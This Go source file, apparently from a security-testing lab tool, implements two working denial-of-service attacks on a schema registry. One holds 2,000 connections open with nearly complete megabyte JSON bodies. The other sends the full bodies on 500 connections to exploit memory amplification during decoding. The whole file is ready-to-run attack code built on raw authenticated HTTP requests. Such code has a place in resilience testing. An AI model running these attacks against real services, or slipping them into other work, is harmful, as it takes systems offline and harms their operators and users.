package attack

import (
	"context"
	"fmt"
	"io"
	"net"
	"net/url"
	"strings"

	"github.com/tarnhq/tarn/internal/lab/login"
)

// SlowBodies sends the schema registry, on 2,000 connections, all but the end of
// a megabyte of JSON. It needs the right to read the topic.
func SlowBodies(ctx context.Context, t Target) error {
	body := `{"ruleSet":{"a":[` + strings.Repeat("{},", 333_000) + `{}]}}`
	return t.post(ctx, 2000, body, len(body)-1)
}

// NestedBodies sends the same JSON whole, which takes twenty times its size once it is decoded.
func NestedBodies(ctx context.Context, t Target) error {
	body := `{"ruleSet":{"a":[` + strings.Repeat("{},", 333_000) + `{}]}}`
	return t.post(ctx, 500, body, len(body))
}

// post sends the first bytes of a body on each of count connections.
func (t Target) post(ctx context.Context, count int, body string, bytes int) error {
	address, err := url.Parse(t.HTTP)
	if err != nil {
		return err
	}
	dial := dialWithSmallBuffer
	if address.Scheme == "https" {
		dial = login.DialTLS(t.Login.CA)
	}
	request := fmt.Appendf(nil, "POST /subjects/%s-value HTTP/1.1\r\nHost: %s\r\nAuthorization: %s\r\n"+
		"Connection: close\r\nContent-Type: application/json\r\nContent-Length: %d\r\n\r\n%s",
		t.Topic, address.Host, t.Login.Authorization(), len(body), body[:bytes])
	connect := func(ctx context.Context) (net.Conn, error) { return dial(ctx, "tcp", address.Host) }
	return crowd(ctx, count, connect, func(conn net.Conn) error {
		if _, err := conn.Write(request); err != nil {
			return err
		}
		_, err := io.Copy(io.Discard, conn)
		return err
	})
}
